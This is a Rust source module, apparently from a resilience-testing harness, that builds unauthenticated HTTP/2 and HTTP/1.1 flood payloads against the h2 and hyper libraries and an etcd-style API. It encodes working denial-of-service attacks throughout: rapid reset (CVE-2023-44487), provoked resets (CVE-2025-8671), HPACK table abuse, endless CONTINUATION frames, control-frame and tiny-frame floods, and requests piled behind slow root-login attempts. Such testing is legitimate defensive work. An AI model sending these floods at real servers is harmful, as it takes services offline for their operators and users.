//! Floods of raw frames that attack the HTTP libraries, `h2` and `hyper`. None of them needs authentication.

use crate::{
    frames::{CONTINUATION, DATA, END_HEADERS, Frames, HEADERS, PING, PRIORITY, RST_STREAM, SETTINGS, WINDOW_UPDATE},
    request::{Effect, EncodedRequest, Interface, Request},
};

const HEALTH_CHECK_PATH: &str = "/grpc.health.v1.Health/Check";

/// `POST http://…/`, from the static table of HPACK.
const POST: &[u8] = b"\x83\x86\x84";
/// Repeats the newest entry in the dynamic table of HPACK.
const NEWEST_HEADER: u8 = 0xbe;
const CHUNKED_HEAD: &str = "POST /v3/kv/range HTTP/1.1\r\nHost: localhost\r\nTransfer-Encoding: chunked\r\n\r\n";

/// Builds all bytes of one connection. The argument is the size parameter of the search, with which the flood grows.
type BuildFlood = fn(usize) -> Vec<u8>;

const FLOODS: &[(&str, BuildFlood)] = &[
    // CVE-2023-44487.
    ("rapid reset", |size| calls_with_extra_frame(size, RST_STREAM, &[0, 0, 0, 8])),
    // CVE-2025-8671: an invalid frame makes the server reset the stream.
    ("provoked resets", |size| calls_with_extra_frame(size, WINDOW_UPDATE, &[0; 4])),
    ("rejected calls", |size| {
        let mut frames = Frames::new("");
        frames.open_calls(4 * size, "/unknown", "identity", b"");
        for window in 0..16 {
            frames.push(SETTINGS, 0, 0, &[0, 4, 0, 1, 0, window]);
        }
        frames.bytes
    }),
    ("long header names", |size| repeated_header(size, &[long_hpack_string(b'a'), vec![0]].concat(), 4)),
    ("oversized headers", |size| repeated_header(4 * size, &[vec![1, b'a'], long_hpack_string(b'b')].concat(), 5)),
    ("endless headers", |_| {
        let mut frames = Frames::new("");
        frames.push(HEADERS, 0, 1, &[POST, b"\x00\x01a\x7f\xff\xff\x0f"].concat());
        (0..5).for_each(|_| frames.push(CONTINUATION, 0, 1, &[b'a'; 16_000]));
        frames.bytes
    }),
    ("control frames", |size| {
        let mut frames = Frames::new("");
        for _ in 0..size {
            frames.push(PING, 0, 0, &[0; 8]);
            frames.push(WINDOW_UPDATE, 0, 0, &[0, 0, 0, 1]);
            frames.push(PRIORITY, 0, 3, &[0, 0, 0, 1, 1]);
        }
        frames.bytes
    }),
    ("tiny frames", |size| {
        let mut frames = Frames::new("");
        frames.push(HEADERS, END_HEADERS, 1, POST);
        (0..size).for_each(|_| frames.push(DATA, 0, 1, b"a"));
        frames.bytes
    }),
    ("pipeline behind logins", |size| {
        behind_logins(&"GET /v3/none HTTP/1.1\r\nHost: localhost\r\n\r\n".repeat(size / 4))
    }),
    ("tiny chunks behind logins", |size| behind_logins(&(CHUNKED_HEAD.to_owned() + &"1\r\na\r\n".repeat(2 * size)))),
];

/// Opens `count` calls, and follows each with one more frame of type `kind`.
fn calls_with_extra_frame(count: usize, kind: u8, payload: &[u8]) -> Vec<u8> {
    let mut frames = Frames::new("");
    for stream in (1..).step_by(2).take(count) {
        frames.open_calls(1, HEALTH_CHECK_PATH, "identity", b"");
        frames.push(kind, 0, stream, payload);
    }
    frames.bytes
}

/// An HPACK string literal that almost fills the dynamic table, which holds 4,096 bytes.
fn long_hpack_string(letter: u8) -> Vec<u8> {
    [vec![0x7f, 0xff, 0x1d], vec![letter; 3966]].concat()
}

/// Requests that each have one header several times. Only the first request spells out its name and value.
fn repeated_header(count: usize, name_and_value: &[u8], repeats: usize) -> Vec<u8> {
    let mut frames = Frames::new("");
    frames.push(HEADERS, END_HEADERS, 1, &[POST, &[0x40], name_and_value].concat());
    let headers = [POST, &vec![NEWEST_HEADER; repeats]].concat();
    for stream in (3..).step_by(2).take(count) {
        frames.push(HEADERS, END_HEADERS, stream, &headers);
    }
    frames.bytes
}

/// Puts `input` behind three slow logins, so that it piles up while the member checks the passwords. All connections
/// send the same logins, so their checks finish at the same time.
fn behind_logins(input: &str) -> Vec<u8> {
    let mut text = String::new();
    for guess in 0..3 {
        // The passwords differ, because a member rejects a wrong password at once if it has seen it before.
        let password = format!("{guess} {}", input.len());
        let body = format!(r#"{{"name": "root", "password": "{password}"}}"#);
        text += "POST /v3/auth/authenticate HTTP/1.1\r\nHost: localhost\r\n";
        text += &format!("Content-Length: {}\r\n\r\n{body}", body.len());
    }
    (text + input).into_bytes()
}

pub fn requests() -> impl Iterator<Item = Request> {
    FLOODS.iter().map(|&(name, build)| Request {
        interface: Interface::Frames,
        name: name.to_owned(),
        effect: Effect::Waits,
        encode: Box::new(move |parameters, _| EncodedRequest::Raw(build(parameters.size).into())),
    })
}
